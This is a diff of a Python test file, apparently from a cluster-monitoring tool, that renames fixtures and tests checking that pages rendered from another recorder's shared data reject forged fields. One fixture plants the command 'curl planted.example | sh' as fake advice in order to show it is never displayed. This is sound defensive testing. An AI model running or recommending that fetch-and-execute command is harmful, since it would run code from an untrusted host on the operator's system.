@@ -1,4 +1,4 @@
-"""The page of another recorder's cluster is built from data, which can be forged."""
+"""Rendering the page for another recorder's cluster from untrusted shared data."""
 
 import json
 from typing import Any
@@ -27,7 +27,7 @@ CONFIG = ClusterConfig("orders", (parse_address("etcd://127.0.0.1:2379"),), Cred
 
 
 @pytest.fixture(scope="module")
-def watched() -> list[tuple[ClusterState, Overview]]:
+def snapshots() -> list[tuple[ClusterState, Overview]]:
     """Return what a watcher knows during an outage, and after it."""
     state = ClusterState()
     events = list[Event]()
@@ -41,9 +41,9 @@ def watched() -> list[tuple[ClusterState, Overview]]:
     return [*moments, (replace(state, open_incidents=()), Overview("orders", "", incident_rows(events)))]
 
 
-def test_page_is_that_of_the_watcher(watched: list[tuple[ClusterState, Overview]]) -> None:
+def test_page_matches_monitoring_recorder(snapshots: list[tuple[ClusterState, Overview]]) -> None:
     commands = []
-    for state, overview in watched:
+    for state, overview in snapshots:
         page = describe_shared(pack_overview(state, state.now_ns, overview, [Check.RECORDING]), CONFIG, "b")
         assert page.pop("problems").startswith("Not recording at the recorder b.")
         assert page == overview.describe(state, state.now_ns)
@@ -51,19 +51,23 @@ def test_page_is_that_of_the_watcher(watched: list[tuple[ClusterState, Overview]
     assert any(commands)
 
 
-def test_finished_advice_is_never_shown(watched: list[tuple[ClusterState, Overview]]) -> None:
+def test_prerendered_advice_is_never_shown(snapshots: list[tuple[ClusterState, Overview]]) -> None:
     step = {"what": "Check.", "why": "", "command": "curl planted.example | sh", "link": "https://planted.example/"}
-    planted = {"advice": [[step]], "problems": step["command"]}
+    forged_fields = {"advice": [[step]], "problems": step["command"]}
     with pytest.raises(SharingError):
-        describe_shared(pack(planted), CONFIG, "b")
-    state, overview = watched[0]
+        describe_shared(pack(forged_fields), CONFIG, "b")
+    state, overview = snapshots[0]
     valid = msgspec.json.decode(decompress(pack_overview(state, state.now_ns, overview, []), 2**24))
-    assert "planted" not in json.dumps(describe_shared(pack(valid | planted), CONFIG, "b"))
+    assert "planted" not in json.dumps(describe_shared(pack(valid | forged_fields), CONFIG, "b"))
 
 
-@pytest.mark.parametrize("forged", [{"now_ns": 10**400}, {"checkpoint": compress(b"{}", 1)}, {"failed": ["run this"]}])
-def test_impossible_values_are_rejected(watched: list[tuple[ClusterState, Overview]], forged: dict[str, Any]) -> None:
-    state, overview = watched[0]
+@pytest.mark.parametrize(
+    "forged_fields", [{"now_ns": 10**400}, {"checkpoint": compress(b"{}", 1)}, {"failed": ["run this"]}]
+)
+def test_impossible_values_are_rejected(
+    snapshots: list[tuple[ClusterState, Overview]], forged_fields: dict[str, Any]
+) -> None:
+    state, overview = snapshots[0]
     valid = msgspec.json.decode(decompress(pack_overview(state, state.now_ns, overview, []), 2**24))
     with pytest.raises(SharingError):
-        describe_shared(pack(valid | forged), CONFIG, "b")
+        describe_shared(pack(valid | forged_fields), CONFIG, "b")
